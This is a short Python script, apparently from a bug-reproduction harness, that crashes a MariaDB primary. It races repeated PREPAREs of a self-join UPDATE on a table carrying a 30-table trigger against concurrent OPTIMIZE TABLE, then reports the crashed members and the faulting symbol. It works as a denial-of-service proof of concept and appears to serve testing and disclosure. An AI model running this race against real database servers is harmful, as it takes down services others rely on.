"""Preparing an UPDATE of a join, whose table has a trigger, crashes the primary beside an OPTIMIZE TABLE.

The server opens the statement's tables anew, while its columns still point into the old ones. The trigger's many tables
only widen the window.

It depends on timing.
"""

import re
import threading
import time

from lib import CONTROL, attack, must, run


def check(cluster):
    others = [f"g{i}" for i in range(30)]
    must(
        cluster.connect(),
        "CREATE TABLE t (id INT PRIMARY KEY, v INT)",
        "INSERT t VALUES (1, 0)",
        *[f"CREATE TABLE {it} LIKE t" for it in others],
        f"CREATE TRIGGER g BEFORE UPDATE ON t FOR EACH ROW BEGIN {''.join(f'DELETE FROM {it}; ' for it in others)}END",
    )
    end = time.time() + 30

    def repeat(session, sql):
        while time.time() < end and run(session, sql) not in (2006, 2013):
            pass

    update = "UPDATE t SET v = v + 1" if CONTROL else "UPDATE t x JOIN t y USING (id) SET x.v = y.v + 1"
    threads = [
        threading.Thread(target=repeat, args=(cluster.connect(), it))
        for it in [f"PREPARE s FROM '{update}'"] * 3 + ["OPTIMIZE TABLE t"]
    ]
    for thread in threads:
        thread.start()
    for thread in threads:
        thread.join()
    time.sleep(2)
    return (
        cluster.crashed()
        and f"members {cluster.crashed()} crashed, at {re.findall(r'mariadbd.(_Z[^+]*)', cluster.output())[:1]}"
    )


attack(check)
